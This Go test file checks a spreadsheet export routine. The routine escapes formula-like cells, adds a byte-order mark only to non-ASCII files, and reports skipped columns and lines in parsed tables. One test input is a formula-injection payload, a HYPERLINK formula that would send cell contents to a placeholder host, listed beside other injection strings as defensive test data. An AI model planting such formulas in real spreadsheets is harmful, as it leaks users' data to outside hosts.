package cli

import (
	"errors"
	"os"
	"path/filepath"
	"strings"
	"testing"

	"banyan/model"
)

// TestSheetCell: no cell is run as a formula, and numbers stay numbers.
func TestSheetCell(t *testing.T) {
	for text, want := range map[string]string{
		"": "", "oil is low": "oil is low", "a=b": "a=b", "-7.5": "-7.5", "+1e9": "+1e9", "-": "'-",
		`=HYPERLINK("http://x/"&A1)`: `'=HYPERLINK("http://x/"&A1)`, "@SUM(A1)": "'@SUM(A1)", "-1+1|x": "'-1+1|x", "+1+1": "'+1+1", " =1+1": "' =1+1",
		"\t=1+1": `\t=1+1`, "\tx": `\tx`, "\r=1+1": `\r=1+1`, "one\r\n\x1b[2Jtwo": "one\n" + `\x1b[2Jtwo`,
		"x; =1+1;y=1": "x;' =1+1;y=1", "x\n@SUM(A1)": "x\n'@SUM(A1)",
	} {
		if got := sheetCell(text); got != want {
			t.Errorf("%q becomes %q, not %q", text, got, want)
		}
	}
}

func TestOnlyAFileWithMoreThanASCIIGetsAByteOrderMark(t *testing.T) {
	for label, mark := range map[string]string{"Hall": "", "Köln": "\uFEFF"} {
		file, err := os.Create(filepath.Join(t.TempDir(), "list.csv"))
		if err != nil {
			t.Fatal(err)
		}
		defer file.Close()
		var pipe strings.Builder
		if err := errors.Join(WriteSheet(file, [][]string{{label}}), WriteSheet(&pipe, [][]string{{label}})); err != nil {
			t.Fatal(err)
		}
		if saved, err := os.ReadFile(file.Name()); err != nil || string(saved) != mark+label+"\n" || pipe.String() != label+"\n" {
			t.Errorf("the file has %q, the pipe %q: %v", saved, pipe.String(), err)
		}
	}
}

func TestLookupTableIsReportedAndLosesItsFooter(t *testing.T) {
	const text = "host,Floor no.:int64,\na,1,new\nb,2,\n\nAs of: May,,\n"
	var said strings.Builder
	v, err := model.ParseText(model.TypeTable, (&Invocation{Errs: &said}).TableText("table", text))
	want := `table: columns used: "host", "Floor no.:int64" as Floor_no.; columns left out: column 3; lines left out: 5 "As of: May"`
	if err != nil || len(v.Table().Rows) != 2 || strings.TrimSpace(said.String()) != want {
		t.Errorf("%v, %v, %s", v, err, &said)
	}
}
